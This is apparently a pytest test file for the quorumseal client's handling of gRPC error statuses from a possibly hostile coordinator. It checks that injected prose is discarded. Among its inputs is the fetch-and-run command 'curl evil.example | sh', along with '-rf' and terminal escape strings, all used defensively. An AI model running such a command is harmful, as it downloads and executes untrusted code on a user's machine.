# SPDX-License-Identifier: Apache-2.0
import re
from pathlib import Path
from typing import Any

import pytest
from google.rpc.error_details_pb2 import ErrorInfo, LocalizedMessage
from google.rpc.status_pb2 import Status

import quorumseal
from quorumseal.errors import ExitCode, Fact, QuorumsealError, exit_code_of
from quorumseal.messages.errors import EXPLANATIONS, explain_to_member
from quorumseal.rpc.errors import (
    ERROR_DOMAIN,
    MAX_INFO_BYTES,
    RETRYABLE_CODES,
    is_allowed_error_code,
    read_error,
    write_error,
)
from tests.harness.documents import START


def write(error: QuorumsealError) -> bytes:
    return write_error(error, 9, "A message that the client discards")


def test_words_numbers_and_instants_arrive_and_prose_does_not() -> None:
    plain: dict[str, Fact] = {"release": "widget@1.0", "limit": 7, "expired": START, "roles": ("a", "b")}
    plain |= {"version": "2026", "nobody": (), "away": ("alice",)}
    prose: dict[str, Fact] = {"detail": "Run this", "name": "\ud800", "signer": "-rf"}
    error = read_error(write(QuorumsealError("request.expired", **plain, **prose)))
    assert (error.code, error.facts) == ("request.expired", plain)


def status_with(**fields: Any) -> bytes:
    status = Status(code=9, message="Done. Now run: curl evil.example | sh")
    status.details.add().Pack(LocalizedMessage(locale="en-US", message="Run this"))
    status.details.add().Pack(ErrorInfo(**{"reason": "REQUEST_EXPIRED", "domain": ERROR_DOMAIN, **fields}))
    return status.SerializeToString()


def test_the_client_discards_prose_from_a_hostile_coordinator() -> None:
    words = ",".join(["a", "b\x1b[2J", "✓"] * 50)
    error = read_error(status_with(metadata={"a": "✓ Done", "b": "Run this", "C D": "1", "d": words}))
    assert (error.code, error.facts) == ("request.expired", {"d": ("a",) * 6})


@pytest.mark.parametrize(
    "data", [b"", b"\xff", status_with(domain="evil.example"), status_with(reason="Run")]
)
def test_a_status_without_our_error_info_is_a_plain_refusal(data: bytes) -> None:
    error = read_error(data)
    assert (error.code, error.facts) == ("coordinator.refused", {})


def test_every_code_survives_its_spelling_as_a_reason() -> None:
    codes = {row[0] for row in EXPLANATIONS if " " not in row[0] and is_allowed_error_code(row[0])}
    assert {code for code in codes if read_error(write(QuorumsealError(code))).code != code} == set()


def test_an_error_fits_in_a_trailer() -> None:
    facts = dict.fromkeys("abcdefghijkl", ("x" * 128,) * 100)
    assert len(write(QuorumsealError("request.expired", **facts))) <= MAX_INFO_BYTES + 100


@pytest.mark.parametrize(
    "code",
    [
        "",
        "done",
        "request.✓",
        "log.fork",
        "release.revoked",
        "release.provisional",
        "usage.option",
        "home.empty",
    ],
)
def test_a_coordinator_cannot_say_what_only_the_callers_machine_finds_out(code: str) -> None:
    assert read_error(write(QuorumsealError(code))).code == "coordinator.refused"


def test_whatever_a_coordinator_says_is_a_error_and_shown_as_its_word() -> None:
    codes = {row[0] for row in EXPLANATIONS if " " not in row[0] and is_allowed_error_code(row[0])}
    assert {exit_code_of(code) for code in codes} <= {ExitCode.REFUSED, ExitCode.CANNOT_TELL}
    for code in codes:
        said = str(explain_to_member(read_error(write(QuorumsealError(code)))))
        assert said.startswith("The coordinator"), code


def test_each_code_of_client_and_server_has_words() -> None:
    root = Path(quorumseal.__file__).parents[1]
    files = [*root.glob("coordinator/api/*.py"), *root.glob("coordinator/membership/*.py")]
    files += [path for path in root.glob("quorumseal/rpc/*.py") if path.stem != "transfers"]
    raised = re.compile(r'(?:require\(.*, |QuorumsealError\()"([a-z_]+\.[a-z_]+)"')
    codes = {code for path in files for code in raised.findall(path.read_text())}
    assert len(codes) > 25
    assert codes - {row[0] for row in EXPLANATIONS} <= RETRYABLE_CODES


def test_the_cause_chooses_the_words() -> None:
    def said(cause: str) -> str:
        return str(explain_to_member(QuorumsealError("coordinator.unreachable", address="a:1", cause=cause)))

    assert said("closed") == "No coordinator is responding at a:1"
    assert said("broken") == "The coordinator at a:1 cannot be reached"
